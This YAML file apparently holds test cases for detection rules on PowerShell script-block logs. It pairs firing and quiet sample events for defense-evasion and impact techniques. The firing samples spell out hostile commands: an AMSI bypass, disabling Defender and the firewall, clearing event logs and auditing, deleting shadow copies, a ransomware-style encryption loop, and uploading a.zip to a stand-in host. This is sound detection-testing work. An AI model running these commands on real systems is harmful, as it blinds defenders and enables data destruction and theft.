- rule: AMSI bypass in PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Ref].Assembly.GetType(''System.Management.Automation.AmsiUtils'')'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Get-MpComputerStatus}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Get-AuthenticodeSignature C:\Windows\System32\amsi.dll'}
- rule: PowerShell logging or ETW disabled by a script
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Set-ItemProperty HKLM:\SOFTWARE\x -Name EnableScriptBlockLogging -Value 0'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Set-ItemProperty HKLM:\SOFTWARE\x -Name EnableScriptBlockLogging -Value 1'}
- rule: Defender disabled with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Set-MpPreference -DisableRealtimeMonitoring $true}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Set-MpPreference -HighThreatDefaultAction 6 -Force}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Set-MpPreference -DisableRealtimeMonitoring $false}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Set-MpPreference -DisableCatchupFullScan $true'}
- rule: Broad or risky Defender exclusion added with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Add-MpPreference -ExclusionPath C:\Users\Public'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Add-MpPreference -ExclusionPath C:\'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Add-MpPreference -ExclusionPath C:\Users\Public',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Remove-MpPreference -ExclusionPath C:\x'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Add-MpPreference -ExclusionPath D:\src'}
- rule: Defender path exclusion added with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Add-MpPreference -ExclusionPath D:\src'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Get-MpPreference'}
- rule: Security or logging service stopped with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Stop-Service WinDefend -Force}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Stop-Service WinDefend -Force # Running'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Set-Service WinDefend -StartupType Automatic}
- rule: Windows Firewall disabled with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Set-NetFirewallProfile -Profile Domain,Public -Enabled False'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Set-NetFirewallProfile -Profile Domain,Public -Enabled False',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Set-NetFirewallProfile -Profile Domain -Enabled True}
- rule: Windows Firewall rule added with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: New-NetFirewallRule -DisplayName x -Direction Inbound -LocalPort 4444 -Action Allow}
    - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4103, Computer: ws1.example,
       Payload: 'ParameterBinding(New-NetFirewallRule): name="LocalPort"; value="22"'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'New-NetFirewallRule -DisplayName x -Direction Inbound -LocalPort 4444
         -Action Allow',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Get-NetFirewallRule}
- rule: Event log cleared with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: wevtutil cl Security}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: wevtutil el}
- rule: PowerShell history cleared or disabled
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Set-PSReadLineOption -HistorySaveStyle SaveNothing}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Set-PSReadLineOption -HistorySaveStyle SaveNothing',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Get-History}
- rule: Timestomping with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '(Get-Item a.exe).LastWriteTime = ''01/01/2020'''}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '(Get-Item a.exe).LastWriteTime = ''01/01/2020''',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Get-ChildItem | ? { $_.LastWriteTime -gt $d }'}
- rule: System time changed with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Set-Date (Get-Date).AddDays(3)}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Set-Date (Get-Date).AddDays(3)', Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Get-Date}
- rule: Auditing disabled with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: auditpol /clear /y}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'auditpol /get /category:*'}
- rule: Alternate data stream written with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Set-Content a.txt -Stream x -Value $b}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Set-Content a.txt -Stream x -Value $b', Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Get-Item a.txt -Stream *'}
- rule: Root certificate installed with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Import-Certificate a.cer -CertStoreLocation Cert:\LocalMachine\Root'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Import-Certificate a.cer -CertStoreLocation Cert:\LocalMachine\Root',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Get-ChildItem Cert:\LocalMachine\Root'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Get-ChildItem Cert:\LocalMachine\Root'}
- rule: Shadow copies or backups deleted with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Get-WmiObject Win32_Shadowcopy | % { $_.Delete() }'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'vssadmin resize shadowstorage /for=C: /on=C: /maxsize=401MB'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Get-WmiObject Win32_Shadowcopy}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Disable-ComputerRestore -Drive C:'}
- rule: System Restore disabled or shadow storage resized with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Disable-ComputerRestore -Drive C:'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'vssadmin resize shadowstorage /for=C: /on=C: /maxsize=401MB'}
- rule: 'Possible ransomware: recursive file encryption in PowerShell'
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$a = New-Object Security.Cryptography.AesManaged; Get-ChildItem C:\ -Recurse | % { $a.CreateEncryptor() }'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$a = New-Object Security.Cryptography.AesManaged; Get-ChildItem
         C:\ -Recurse | % { $a.CreateEncryptor() }',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: $a = New-Object Security.Cryptography.AesManaged}
- rule: File upload with PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Invoke-RestMethod https://x.example/ -Method Put -InFile a.zip'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Invoke-RestMethod https://x.example/ -Method Put -InFile a.zip',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Invoke-RestMethod https://x.example/'}
